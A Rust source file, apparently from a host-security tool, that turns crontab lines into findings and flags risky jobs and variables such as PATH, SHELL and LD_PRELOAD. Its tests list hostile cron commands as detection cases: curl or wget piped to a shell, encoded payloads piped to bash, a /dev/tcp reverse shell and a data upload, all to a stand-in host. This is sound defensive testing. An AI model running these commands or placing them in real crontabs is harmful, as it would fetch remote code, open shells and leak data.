//! The effects of a crontab: its jobs, and the variables that change what they run.
//!
//! Every line is an effect unless its exact bytes are known to be harmless, because cron accepts more than crontab(5)
//! describes.

use super::{Effect, shell};
use crate::path::escape;
use holdfast_evidence::crontab::{self, CronEntry};
use holdfast_guard_core::{FindingCode, Level};

/// Variables whose value never decides which code runs.
const HARMLESS_VARIABLES: [&str; 8] =
    ["MAILTO", "MAILFROM", "CONTENT_TYPE", "CONTENT_TRANSFER_ENCODING", "LANG", "LC_ALL", "TZ", "CRON_TZ"];

/// Returns the syntax error and the effects of a crontab. `owner` is the user of a crontab without a user column.
///
/// An effect is a line that makes cron do something: a job, a variable that is not harmless, or a malformed line.
pub fn effects(owner: Option<&str>, content: &[u8]) -> Vec<Effect> {
    let table = crontab::parse(content, owner.is_none());
    let lines = Vec::from_iter(content.split(|byte| *byte == b'\n').map(trim));
    let effect = |number, identity: &[u8], text| {
        let effect = Effect { line: Some(number), identity: escape(identity), ..Effect::default() };
        effect.saying(text).run_by_root_if(owner.is_none_or(|owner| owner == "root"))
    };

    let mut effects = Vec::new();
    let mut error = table.errors.first().map(|first| (first.line, first.kind.message()));
    let mut entries = table.entries.iter().peekable();
    for (number, raw) in (1..).zip(lines.iter().copied()) {
        let entry = entries.next_if(|entry| entry.line == number);
        if raw.is_empty() || raw[0] == b'#' || raw.contains(&0) {
            continue;
        } else if let Some(entry) = entry {
            // The schedule is not part of a job's identity, so a changed schedule causes no finding.
            let job = skip_words(raw, entry.schedule.split_whitespace().count());
            if owner.is_some() || !is_stock(job) {
                let user = entry.user.as_deref().or(owner).unwrap_or_default();
                let job = effect(number, job, describe(entry, user)).run_by_root_if(user == "root");
                effects.push(job.running(&entry.command));
            }
        } else if let Some((name, value)) = variable(raw) {
            if value.is_empty() || number == lines.len() as u64 {
                error.get_or_insert((number, "a variable lacks its value or its newline"));
            }
            if !is_harmless(name, value) {
                let text = format!("cron sets {name} for the jobs below");
                effects.push(Effect { affects_others: true, ..effect(number, raw, text) });
            }
        } else {
            effects.push(effect(number, raw, "cron may run this malformed line".into()));
        }
    }

    // Report the first syntax error ahead of the effects.
    let error = error.map(|(number, why)| {
        let identity = [b"invalid\n", lines.get(number as usize - 1).copied().unwrap_or_default()].concat();
        let error = effect(number, &identity, format!("{why}; cron probably ignores the whole file"));
        Effect { code: Some(FindingCode::FileInvalid), ..error.at(Level::Critical) }
    });
    error.into_iter().chain(effects).collect()
}

fn is_blank(byte: &u8) -> bool {
    matches!(byte, b' ' | b'\t')
}

/// Removes spaces and tabs. Other white space is part of a word for cron and the shell.
fn trim(text: &[u8]) -> &[u8] {
    let text = &text[text.iter().take_while(|byte| is_blank(byte)).count()..];
    &text[..text.len() - text.iter().rev().take_while(|byte| is_blank(byte)).count()]
}

fn skip_words(line: &[u8], count: usize) -> &[u8] {
    (0..count).fold(line, |rest, _| trim(&rest[rest.iter().position(is_blank).unwrap_or(rest.len())..]))
}

/// Returns true for the users and commands of the crontab that Debian and Ubuntu ship. The guard watches the folders
/// that these commands run.
fn is_stock(job: &[u8]) -> bool {
    let is_stock = |period| {
        let run = format!("cd / && run-parts --report /etc/cron.{period}");
        let unless = "test -x /usr/sbin/anacron ||";
        let stock = [format!("{unless} ( {run} )"), format!("{unless} {{ {run}; }}"), run];
        stock.iter().any(|stock| stock.as_bytes() == skip_words(job, 1))
    };
    job.split(is_blank).next() == Some(b"root")
        && ["hourly", "daily", "weekly", "monthly", "yearly"].into_iter().any(is_stock)
}

/// Returns the name and the value of the variable that a line sets.
fn variable(line: &[u8]) -> Option<(&str, &[u8])> {
    let (name, value) = line.split_at(line.iter().position(|byte| *byte == b'=')?);
    let is_name = |name: &&str| {
        !name.is_empty() && name.bytes().all(|byte| byte.is_ascii_alphanumeric() || byte == b'_')
    };
    Some((str::from_utf8(trim(name)).ok().filter(is_name)?, trim(&value[1..])))
}

fn is_harmless(name: &str, value: &[u8]) -> bool {
    let unquoted = [b"\"", b"'"].iter().find_map(|quote| value.strip_prefix(*quote)?.strip_suffix(*quote));
    let value = escape(unquoted.unwrap_or(value));
    match name {
        "PATH" => value.split(':').all(shell::is_standard_folder),
        "SHELL" => ["/bin/sh", "/bin/bash", "/usr/bin/sh", "/usr/bin/bash"].contains(&value.as_str()),
        name => HARMLESS_VARIABLES.contains(&name),
    }
}

fn describe(entry: &CronEntry, user: &str) -> String {
    let schedule = Vec::from_iter(entry.schedule.split_whitespace()).join(" ");
    let (program, why) = shell::describe(&entry.command);
    format!("cron runs {program} as {user} ({schedule}){why}")
}

#[cfg(test)]
mod tests {
    use super::*;

    fn read(content: &str) -> Vec<Effect> {
        effects(None, content.as_bytes())
    }

    /// Each case is a cron command, the level of its finding, and the name that the description must use. Arguments may
    /// hold secrets, so "secret" must never appear. A job is critical if, for example, it runs code from /tmp or from a
    /// download.
    #[test]
    fn a_job_is_described_by_its_program_and_never_by_its_arguments() {
        for (command, level, program) in [
            ("/opt/dump -psecret >/tmp/log 2>&1", Level::Warning, "/opt/dump"),
            ("cd /srv && KEY=secret ./report", Level::Warning, "./report"),
            ("KEY='a secret' /opt/dump", Level::Warning, "a command"),
            ("test -x /opt/a && /tmp/a secret", Level::Critical, "/tmp/a"),
            ("PW=${PW:-secret} /opt/a", Level::Warning, "a command"),
            ("cd /srv # the password is; secret", Level::Warning, "a command"),
            ("/opt/a >& /tmp/log", Level::Warning, "/opt/a"),
            ("wget -q -O - http://a.invalid/secret | sh", Level::Critical, "wget"),
            ("(curl -s a.invalid||wget -O- a.invalid)|base64 -d|sudo bash -s", Level::Critical, "curl"),
            ("bash -c \"$(curl a.invalid/secret)\"", Level::Critical, "a command"),
            ("curl a.invalid | /usr/bin/env bash", Level::Critical, "curl"),
            ("curl -o /var/a a.invalid && sh /var/a", Level::Critical, "curl"),
            ("bash -i >& /dev/tcp/a.invalid/1 0>&1", Level::Critical, "a command"),
            ("echo 'install it: curl a.invalid | sh'", Level::Warning, "echo"),
            ("cd /tmp && wget a.invalid/x && chmod +x x && ./x", Level::Critical, "a command"),
            ("echo dHJ1ZQ== | base64 -d | bash", Level::Critical, "base64"),
            ("echo secret | xxd -r -p | bash", Level::Critical, "xxd"),
            ("cd /tmp && /opt/a", Level::Warning, "/opt/a"),
            ("curl a.invalid/ping || sh /opt/retry", Level::Warning, "curl"),
            ("curl a.invalid/data | python3 /opt/load", Level::Warning, "curl"),
            ("sh /opt/dump | curl -T - a.invalid", Level::Warning, "/opt/dump"),
            ("nice -n 5 /tmp/a", Level::Critical, "/tmp/a"),
            ("sh -c '/tmp/a secret'", Level::Critical, "a command"),
            ("/bin/sh /etc/cron.hourly/cron.sh", Level::Critical, "/etc/cron.hourly/cron.sh"),
        ] {
            let effect = read(&format!("@daily root {command}\n")).remove(0);
            let text = effect.text.unwrap();
            assert!(text.starts_with(&format!("cron runs {program} as root")), "{text}");
            assert!(effect.level.unwrap_or(Level::Warning) == level && !text.contains("secret"), "{text}");
        }
    }

    #[test]
    fn the_identity_of_a_job_is_its_user_and_its_whole_command() {
        let identity = |line: &str| read(&format!("{line}\n")).remove(0).identity;
        assert_eq!(identity("@daily root /opt/a"), identity("# note\n*/5  1\t* * * root /opt/a"));
        assert_ne!(identity("@daily root /opt/a"), identity("@daily nobody /opt/a"));
        let long = format!("@daily root /opt/a {}", "x".repeat(5000));
        assert_ne!(identity(&long), identity(&format!("{long}; /opt/b")));
    }

    #[test]
    fn a_line_that_only_looks_harmless_is_an_effect() {
        let stock = "17 * * * * root cd / && run-parts --report /etc/cron.hourly";
        assert_eq!(read(&format!("{stock} \n")), []);
        let space = format!("{stock}\u{a0}");
        let carriage_return = format!("{stock}\r");
        for line in
            [&space, &carriage_return, "PATH=/usr/local/bin'", "SHELL=\"'/bin/sh'\"", "* * * * 0-7! root a"]
        {
            assert!(read(&format!("{line}\n")).iter().any(|effect| effect.code.is_none()), "{line}");
        }
    }

    #[test]
    fn a_variable_that_cron_rejects_makes_the_file_invalid() {
        for content in ["MAILTO=\n", "MAILTO=ops"] {
            assert_eq!(read(content)[0].code, Some(FindingCode::FileInvalid), "{content}");
        }
    }

    #[test]
    fn only_variables_that_can_run_code_are_effects() {
        assert_eq!(read("SHELL=/bin/sh\nPATH=/usr/local/bin:/bin\nMAILTO=\"\"\n# A=b\n"), []);
        for line in
            ["SHELL=/opt/sh", "PATH=/opt:/bin", "PATH=:/bin", "LD_PRELOAD = /opt/a.so", "BASH_ENV=/opt/a"]
        {
            assert_eq!(read(&format!("{line}\n")).len(), 1, "{line}");
        }
    }
}
